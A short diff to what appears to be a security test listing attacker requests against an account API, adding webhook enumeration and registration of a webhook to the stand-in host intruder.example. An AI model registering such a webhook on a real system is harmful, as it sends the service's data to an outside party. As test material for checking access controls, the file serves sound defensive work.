@@ -66,6 +66,8 @@ record AccountAttacks(Scene scene) {
       POST /v1/accounts/{alice}/keys/{aliceKey}/enable
       DELETE /v1/accounts/{alice}/keys/{aliceKey}
       GET /v1/audit
+      GET /v1/webhooks
+      POST /v1/webhooks {"url":"https://intruder.example/x"}
       POST /v1/regions/{region}/rebuild {"dryRun":true}
       GET /v1/restore
       POST /v1/restore/confirm
